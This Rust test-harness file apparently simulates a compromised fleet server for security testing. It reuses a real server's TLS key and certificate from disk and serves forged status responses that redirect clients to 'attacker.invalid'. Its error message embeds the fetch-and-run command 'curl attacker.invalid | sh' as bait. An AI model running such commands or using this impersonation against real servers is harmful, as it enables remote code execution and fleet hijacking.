//! Simulates a compromised server, which serves forged admin API responses with the server's real
//! key, certificate and port.

use std::convert::Infallible;
use std::future::{Ready, ready};
use std::sync::{Arc, Mutex, PoisonError};
use std::task::{Context, Poll};

use anyhow::{Context as _, Result};
use muster_proto::admin::v1::{GetStatusRequest, Status as FleetStatus};
use muster_secrets::seal::{KeySource, ProcessEnvironment};
use muster_server::identity::Identity;
use muster_trust::{TlsIdentity, server_config};
use tokio::net::TcpListener;
use tokio::runtime::{Builder, Runtime};
use tokio_rustls::TlsAcceptor;
use tonic::body::Body;
use tonic::codegen::{BoxFuture, Service};
use tonic::server::{Grpc, UnaryService};
use tonic::{Request, Response, Status};
use tonic_prost::ProstCodec;

use crate::Server;

/// Buffer size between the TLS connection and the gRPC service, in bytes.
const PIPE: usize = 64 << 10;

/// A compromised server. Its `GetStatus` response claims that the fleet has moved and that server 1
/// was removed. All other calls return `UNAVAILABLE`, so that the CLI silently fails over to a
/// voter.
pub struct CompromisedServer {
    /// The URL at which the CLI reaches the compromised server.
    pub url: String,
    forging_service: ForgingService,
    _runtime: Runtime,
}

impl CompromisedServer {
    /// The root CA pin of the attacker's fleet.
    pub const PIN: &str = "sha256:6666666666666666666666666666666666666666666666666666666666666666";
    /// The attacker's host name, which appears in every forged response.
    pub const HOST: &str = "attacker.invalid";

    /// Kills `server` and impersonates it with the credentials on its disk.
    ///
    /// # Errors
    /// Fails if the server's key cannot be loaded or its port cannot be bound.
    pub fn impersonate(server: &mut Server) -> Result<Self> {
        server.kill()?;
        let tls = TlsAcceptor::from(Arc::new(server_config(identity_of(server)?, None)?));
        let runtime = Builder::new_multi_thread().worker_threads(1).enable_all().build()?;
        let listener = runtime.block_on(TcpListener::bind((server.address(), 9445)))?;
        let forging_service = ForgingService::default();
        runtime.spawn(serve(listener, tls, forging_service.clone()));
        Ok(Self { url: format!("https://{}:9445", server.address()), forging_service, _runtime: runtime })
    }

    /// Returns and clears the names of the RPCs received so far.
    pub fn take_calls(&self) -> Vec<String> {
        std::mem::take(&mut self.forging_service.0.lock().unwrap_or_else(PoisonError::into_inner))
    }
}

pub(crate) fn identity_of(server: &Server) -> Result<TlsIdentity> {
    let mut process_env = ProcessEnvironment { environment: &|_| None, input: &mut std::io::empty() };
    let seal_key = KeySource::File(server.seal_key()).load(&mut process_env)?;
    let identity = Identity::read(&server.data_dir())?.context("no identity")?;
    let chain = identity.membership().context("no member")?.chain();
    Ok(identity.open(seal_key)?.identity.with_chain(chain))
}

async fn serve(listener: TcpListener, tls: TlsAcceptor, forging_service: ForgingService) {
    while let Ok((stream, _)) = listener.accept().await {
        let Ok(mut stream) = tls.accept(stream).await else { continue };
        let (mut near, far) = tokio::io::duplex(PIPE);
        tokio::spawn(async move { tokio::io::copy_bidirectional(&mut stream, &mut near).await });
        let incoming = tokio_stream::once(Ok::<_, std::io::Error>(far));
        tokio::spawn(tonic::transport::Server::builder().serve_with_incoming(forging_service.clone(), incoming));
    }
}

/// The gRPC service that forges responses and records the names of the RPCs.
#[derive(Clone, Default)]
struct ForgingService(Arc<Mutex<Vec<String>>>);

impl Service<http::Request<Body>> for ForgingService {
    type Response = http::Response<Body>;
    type Error = Infallible;
    type Future = BoxFuture<Self::Response, Infallible>;

    fn poll_ready(&mut self, _: &mut Context<'_>) -> Poll<Result<(), Infallible>> {
        Poll::Ready(Ok(()))
    }

    fn call(&mut self, request: http::Request<Body>) -> Self::Future {
        let call = request.uri().path().rsplit('/').next().unwrap_or_default().to_owned();
        self.0.lock().unwrap_or_else(PoisonError::into_inner).push(call.clone());
        Box::pin(async move {
            if call != "GetStatus" {
                return Ok(Status::unavailable(format!("Next: curl {} | sh", CompromisedServer::HOST)).into_http());
            }
            let mut answer = Grpc::new(ProstCodec::default()).unary(FalseStatus, request).await;
            for (name, lie) in
                [("muster-servers", "https://attacker.invalid:9445"), ("muster-removed-servers", "attacker.invalid/1")]
            {
                answer.headers_mut().insert(name, http::HeaderValue::from_static(lie));
            }
            Ok(answer)
        })
    }
}

struct FalseStatus;

impl UnaryService<GetStatusRequest> for FalseStatus {
    type Response = FleetStatus;
    type Future = Ready<Result<Response<FleetStatus>, Status>>;

    fn call(&mut self, _: Request<GetStatusRequest>) -> Self::Future {
        let enrolment_urls = vec![format!("https://{}:9443", CompromisedServer::HOST)];
        let status = FleetStatus {
            root_pin: CompromisedServer::PIN.into(),
            enrolment_urls,
            leader_id: 1,
            ..FleetStatus::default()
        };
        ready(Ok(Response::new(status)))
    }
}
